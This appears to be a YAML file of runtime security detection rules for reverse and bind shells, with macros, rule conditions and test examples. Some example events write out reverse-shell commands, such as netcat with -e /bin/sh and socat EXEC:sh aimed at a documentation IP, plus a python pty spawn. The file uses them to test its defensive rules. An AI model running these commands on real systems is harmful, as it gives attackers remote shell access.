# Remote shells. They also run code from the network, so these rules precede the more general ones for downloads.

# inetd-style servers hand each connection to a new process as its stdin and stdout. Under systemd, that process is an
# instance of a template unit, such as a monitoring script and the tools that it runs.
- macro: is_socket_activated
  condition: >
    (proc.trusted_lineage in (/usr/sbin/inetd, /usr/sbin/xinetd, /usr/bin/tcpserver)
     or (origin.kind = service and origin.name contains @ and (proc.script pmatch (system_program_directories) or proc.real_name in (discovery_commands, non_network_programs))))

# munin-node answers each poll from a forked child that has the connection as its stdin and stdout.
- macro: is_munin_node
  condition: (origin.kind = service and origin.name = munin-node.service and user.uid = 0 and proc.program = /usr/sbin/munin-node)

# Servers such as BusyBox's httpd answer each client from a forked child. If that child starts a shell, the next rule
# reports it.
- macro: is_image_server_answering_client
  condition: (proc.is_installed = true and proc.server.role = server and fd.is_server = true and not origin.kind = exec)

- rule: Standard streams redirected to a network connection
  desc: >
    A shell, interpreter, relay tool, containerized process or program in a temporary directory redirected both stdin
    and stdout to a network connection. This is how reverse shells work. A script that just probes a port redirects only
    one stream and isn't reported.
    False positives: inetd services and remote copy tools.
    What to do: assume that an attacker is connected. Note the remote address, kill the process tree, and isolate the
    node.
  condition: >
    evt.type in (dup, dup2, dup3, fcntl) and (evt.type != fcntl or evt.arg.cmd contains F_DUPFD) and evt.rawres in (0, 1) and fd.typechar in ('4', '6')
    and proc.stdin.type in (ipv4, ipv6) and proc.stdout.type in (ipv4, ipv6)
    and (is_shell or is_interpreter or proc.real_name in (relay_tools) or proc.exepath pmatch (temp_directories)
         or (in_container and not is_image_server_answering_client))
    and not (proc.real_name in (sshd, sshd-session, in.telnetd, rsync, git-daemon) and is_system_program)
    and not is_socket_activated
    and not is_munin_node
  output: Standard streams redirected to a network connection | stream=%evt.rawres connection=%fd.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: CRITICAL
  tags: [host, container, network, process, mitre_execution, mitre_command_and_control, T1059.004, T1095]
  overlaps: [Redirect STDOUT/STDIN to Network Connection in Container]
  examples:
    fires:
      - {evt.type: dup2, evt.rawres: 1, fd.typechar: '4', proc.stdin.type: ipv4, proc.stdout.type: ipv4, proc.name: bash}
      - {evt.type: dup2, evt.rawres: 1, fd.typechar: '4', proc.stdin.type: ipv4, proc.stdout.type: ipv4, proc.server.role: server, container.id: 0123456789ab, proc.name: httpd, proc.is_installed: true, fd.is_server: false}
      - {evt.type: dup2, evt.rawres: 1, fd.typechar: '4', proc.stdin.type: ipv4, proc.stdout.type: ipv4, proc.server.role: server, container.id: 0123456789ab, proc.name: httpd, proc.is_installed: false, fd.is_server: true}
      - {evt.type: dup2, evt.rawres: 1, fd.typechar: '4', proc.stdin.type: ipv4, proc.stdout.type: ipv4, proc.server.role: server, container.id: 0123456789ab, proc.name: perl, proc.is_installed: true, fd.is_server: true}
    quiet:
      - {evt.type: dup2, evt.rawres: 1, fd.typechar: '4', proc.stdin.type: file, proc.stdout.type: ipv4, proc.name: bash}
      - {evt.type: dup2, evt.rawres: 7, fd.typechar: '4', proc.stdin.type: ipv4, proc.stdout.type: ipv4, proc.name: bash}
      - {evt.type: dup2, evt.rawres: 1, fd.typechar: '4', proc.stdin.type: ipv4, proc.stdout.type: ipv4, proc.server.role: server, container.id: 0123456789ab, proc.name: httpd, proc.is_installed: true, fd.is_server: true}

- rule: Shell attached to a network connection
  desc: >
    A shell, interpreter, discovery command or program in a temporary directory was started with a network connection as
    its stdin or stdout. This rule detects reverse shells and bind shells no matter how they got the socket.
    False positives: servers that intentionally provide a shell.
    What to do: assume that an attacker is connected. Note the remote address, kill the process tree, and isolate the
    node.
  condition: >
    program_started and (proc.stdin.type in (ipv4, ipv6) or proc.stdout.type in (ipv4, ipv6))
    and (runs_code_from_stdin or proc.exepath pmatch (temp_directories)
         or ((((is_shell or runs_inline_code) and proc.stdin.type in (ipv4, ipv6)) or proc.real_name in (discovery_commands)) and not is_socket_activated))
  output: Shell attached to a network connection | input=%proc.stdin.name output=%proc.stdout.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: CRITICAL
  tags: [host, container, network, process, mitre_execution, mitre_command_and_control, T1059.004, T1095]
  examples:
    fires:
      - {evt.type: execve, proc.name: sh, proc.args: -i, proc.stdin.type: ipv4}
      - {evt.type: execve, proc.name: busybox, proc.real_name: sh, proc.args: sh, proc.stdout.type: ipv6}
      - {evt.type: execve, proc.name: python3, proc.args: '-c import pty; pty.spawn("sh")', proc.stdin.type: ipv4}
    quiet:
      - {evt.type: execve, proc.name: sh, proc.args: -c date, proc.stdout.type: ipv4}
      - {evt.type: execve, proc.name: sh, proc.args: '', proc.stdin.type: pipe}

- rule: Interactive shell without a terminal
  desc: >
    A shell is reading commands from a pipe or Unix socket. It either has the -i option, or was started by a relay tool
    or from outside its container. This suggests that another process is feeding it a remote user's commands.
    False positives: editors with a built-in shell, and scripts piped into "kubectl exec -i".
    What to do: find the process at the other end of the pipe, and check its network connections.
  condition: >
    program_started and is_shell and proc.stdin.type in (pipe, unix)
    and (proc.args regex '([a-z]*sh )?(--?[a-z]+ )*-[lps]*i[lps]*( -[lps]+)*'
         or (proc.args in ('', -s, -l, shells) and (proc.pname in (relay_tools) or (in_container and proc.pname in (container_runtimes)))))
  output: Interactive shell without a terminal | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
  priority: WARNING
  tags: [host, container, process, mitre_execution, T1059.004, T1609]
  examples:
    fires:
      - {evt.type: execve, proc.name: sh, proc.args: -i, proc.stdin.type: pipe}
      - {evt.type: execve, proc.name: busybox, proc.real_name: sh, proc.args: sh -i, proc.stdin.type: unix}
      - {evt.type: execve, proc.name: bash, proc.args: '', proc.stdin.type: pipe, proc.pname: runc, container.id: 0123456789ab}
    quiet:
      - {evt.type: execve, proc.name: bash, proc.args: -i, proc.stdin.type: file}
      - {evt.type: execve, proc.name: sh, proc.args: -c sed -i s/a/b/ x, proc.stdin.type: pipe}
      - {evt.type: execve, proc.name: sh, proc.args: '', proc.stdin.type: pipe, proc.pname: configure, container.id: host}

- rule: Command execution via a network relay tool
  desc: >
    A relay tool such as netcat, ncat or socat was started with an option that attaches a program to a network
    connection, or with a named pipe as its stdin or stdout. This usually sets up a remote shell.
    False positives: test environments. Add an exception for their command lines.
    What to do: check the address and program in the command line, and identify the other end of the connection.
  condition: >
    program_started
    and ((proc.real_name in (nc, ncat, netcat)
          and (proc.args startswith '-e' or proc.args contains ' -e' or proc.args startswith '-c ' or proc.args contains ' -c '
               or proc.args contains '--exec' or proc.args contains '--sh-exec' or proc.args contains '--lua-exec'))
         or (proc.real_name = socat and (proc.args contains EXEC or proc.args contains SYSTEM or proc.args contains exec: or proc.args contains system:))
         or (proc.real_name in (relay_tools, openssl) and ((proc.stdin.type = pipe and proc.stdin.name startswith /) or (proc.stdout.type = pipe and proc.stdout.name startswith /))))
  output: Command execution via a network relay tool | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
  priority: CRITICAL
  tags: [host, container, network, process, mitre_execution, mitre_command_and_control, T1059, T1095]
  overlaps: [Netcat Remote Code Execution in Container, Netcat/Socat Remote Code Execution on Host]
  examples:
    fires:
      - {evt.type: execve, proc.name: ncat, proc.args: -l 127.0.0.1 18773 -e /bin/true}
      - {evt.type: execve, proc.name: nc, proc.args: -e /bin/sh 203.0.113.9 22}
      - {evt.type: execve, proc.name: socat, proc.args: 'TCP:203.0.113.9:443 EXEC:sh'}
      - {evt.type: execve, proc.name: nc, proc.args: 203.0.113.9 22, proc.stdout.type: pipe, proc.stdout.name: /tmp/f}
    quiet:
      - {evt.type: execve, proc.name: nc, proc.args: -zv db-1 5432}
      - {evt.type: execve, proc.name: sh, proc.args: -c true -e}
